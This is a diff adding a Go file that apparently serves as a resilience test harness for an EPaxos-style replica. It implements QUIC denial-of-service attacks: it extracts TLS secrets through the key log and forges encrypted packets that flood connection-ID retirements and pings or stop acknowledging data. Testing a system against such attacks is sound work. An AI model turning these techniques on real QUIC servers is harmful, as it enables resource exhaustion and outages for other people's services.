@@ -1,0 +1,200 @@
+package process
+
+import (
+	"bytes"
+	"context"
+	"crypto/aes"
+	"crypto/cipher"
+	"crypto/hkdf"
+	"crypto/sha256"
+	endian "encoding/binary"
+	"encoding/hex"
+	"io"
+	"net"
+	"strings"
+	"sync/atomic"
+	"time"
+
+	"github.com/quic-go/quic-go"
+	"github.com/quic-go/quic-go/quicvarint"
+
+	"github.com/epaxos/epaxos/internal/clientproto"
+	"github.com/epaxos/epaxos/internal/wire"
+)
+
+// These attacks write their own QUIC packets. In their summary, "applied" counts packets.
+
+const pingFrame, retireIDFrame = 0x01, 0x19 // RFC 9000, section 19
+
+// tappedConn is the socket of a connection. It can delay or drop what quic-go sends, and send packets in its place.
+type tappedConn struct {
+	net.PacketConn
+	remote net.Addr
+	delay  time.Duration
+	late   chan func()
+	muted  atomic.Bool
+	connID atomic.Pointer[[4]byte]
+
+	quic   *quic.Conn
+	stream *quic.Stream
+	secret []byte
+	number uint32
+	phase  byte
+
+	aead cipher.AEAD
+	mask cipher.Block
+	iv   []byte
+}
+
+func (c *tappedConn) SetReadBuffer(n int) error { return c.PacketConn.(*net.UDPConn).SetReadBuffer(n) }
+func (c *tappedConn) SetWriteBuffer(int) error  { return nil }
+
+func (c *tappedConn) WriteTo(p []byte, to net.Addr) (int, error) {
+	if c.muted.Load() {
+		return len(p), nil
+	}
+	if p[0]&0x80 == 0 {
+		c.connID.Store(new([4]byte(p[1:])))
+	}
+	if c.delay == 0 {
+		return c.PacketConn.WriteTo(p, to)
+	}
+	p, at := bytes.Clone(p), time.Now().Add(c.delay)
+	c.late <- func() { time.Sleep(time.Until(at)); c.PacketConn.WriteTo(p, to) }
+	return len(p), nil
+}
+
+// Write receives the key log of TLS.
+func (c *tappedConn) Write(line []byte) (int, error) {
+	if f := strings.Fields(string(line)); f[0] == "CLIENT_TRAFFIC_SECRET_0" {
+		c.secret = orExit(hex.DecodeString(f[2]))
+	}
+	return len(line), nil
+}
+
+func (c *tappedConn) expand(label string, n int) []byte {
+	info := string([]byte{0, byte(n), byte(6 + len(label))}) + "tls13 " + label + "\x00"
+	return orExit(hkdf.Expand(sha256.New, c.secret, info, n))
+}
+
+func (c *tappedConn) deriveKeys() {
+	c.aead, c.iv = orExit(cipher.NewGCM(orExit(aes.NewCipher(c.expand("quic key", 16))))), c.expand("quic iv", 12)
+}
+
+func (a *attacker) dialTapped(addr string, delay time.Duration) *tappedConn {
+	c := &tappedConn{
+		PacketConn: orExit(net.ListenUDP("udp", &net.UDPAddr{IP: attackerIP})), remote: orExit(net.ResolveUDPAddr("udp", addr)),
+		delay: delay, number: 1 << 20,
+	}
+	if delay > 0 {
+		c.late = make(chan func(), 8192)
+		go func() {
+			for send := range c.late {
+				send()
+			}
+		}()
+	}
+	config := a.profile.TLS.Clone()
+	config.KeyLogWriter = c
+	var err error
+	c.quic, err = (&quic.Transport{Conn: c}).Dial(context.Background(), c.remote, config, &quic.Config{
+		KeepAlivePeriod: time.Second, InitialStreamReceiveWindow: 64 << 20, InitialConnectionReceiveWindow: 64 << 20,
+	})
+	if err == nil {
+		c.stream, err = c.quic.OpenStream()
+	}
+	if err == nil {
+		hello := wire.ClientHello{FormatMin: wire.FormatMin, FormatMax: wire.Format}
+		c.stream.Write(clientproto.AppendFrame(nil, func(b []byte) []byte { return wire.AppendClientHello(b, &hello) }))
+		_, err = c.stream.Read(make([]byte, 1))
+	}
+	if err != nil {
+		c.Close()
+		a.failed.Add(1)
+		time.Sleep(time.Second)
+		return nil
+	}
+	a.connects.Add(1)
+	c.mask = orExit(aes.NewCipher(c.expand("quic hp", 16)))
+	c.deriveKeys()
+	return c
+}
+
+// sendFrames sends a valid 1-RTT packet (RFC 9001, section 5).
+func (c *tappedConn) sendFrames(frames ...byte) {
+	c.number++
+	header := endian.BigEndian.AppendUint32(append([]byte{0x43 | c.phase<<2}, c.connID.Load()[:]...), c.number)
+	nonce := bytes.Clone(c.iv)
+	for i := range 4 {
+		nonce[8+i] ^= header[5+i]
+	}
+	p := c.aead.Seal(bytes.Clone(header), nonce, frames, header)
+	var mask [16]byte
+	c.mask.Encrypt(mask[:], p[9:25])
+	p[0] ^= mask[0] & 0x1f
+	for i := range 4 {
+		p[5+i] ^= mask[1+i]
+	}
+	c.PacketConn.WriteTo(p, c.remote)
+}
+
+// retireIDs sends RETIRE_CONNECTION_ID frames, each of which makes the replica issue the next ID. With a long round
+// trip, it keeps the old ones long after the end of the connection.
+func (a *attacker) retireIDs(addr string) {
+	next := uint64(3)
+	a.floodFrames(addr, 1800*time.Millisecond, func(packet []byte) []byte {
+		next++
+		return quicvarint.Append(append(packet, retireIDFrame), next-1)
+	})
+}
+
+func (a *attacker) repeatPings(addr string) {
+	a.floodFrames(addr, 0, func(packet []byte) []byte { return append(packet, pingFrame) })
+}
+
+// floodFrames connects, and sends 100 packets that are full of frames.
+func (a *attacker) floodFrames(addr string, delay time.Duration, appendFrame func([]byte) []byte) {
+	c := a.dialTapped(addr, delay)
+	if c == nil {
+		return
+	}
+	defer c.Close()
+	time.Sleep(50 * time.Millisecond)
+	c.muted.Store(true)
+	for range 100 {
+		var packet []byte
+		for len(packet) < 1200 {
+			packet = appendFrame(packet)
+		}
+		c.sendFrames(packet...)
+		a.applied.Add(1)
+		time.Sleep(10*time.Millisecond + delay/50)
+	}
+}
+
+// stopAcknowledging lets the congestion window of the replica grow, and then leaves it full. It needs
+// -isolation=40s.
+func (a *attacker) stopAcknowledging(addr string) {
+	c := a.dialTapped(addr, 150*time.Millisecond)
+	if c == nil {
+		return
+	}
+	go func() {
+		for raw := (rawConn{stream: c.stream}); raw.send(read(wire.Stale, get("a/large"))) == nil && !c.muted.Load(); {
+			time.Sleep(time.Duration(max(15, 300-60*int(c.quic.ConnectionStats().BytesReceived>>18))) * time.Millisecond)
+		}
+	}()
+	if _, err := io.CopyN(io.Discard, c.stream, 12<<20); err != nil {
+		a.failed.Add(1)
+		return
+	}
+	c.muted.Store(true)
+	c.secret = c.expand("quic ku", 32) // quic-go has updated the keys after 100 packets
+	c.deriveKeys()
+	c.phase = 1
+	go func() {
+		for range time.Tick(time.Second) {
+			c.sendFrames(pingFrame)
+		}
+	}()
+}
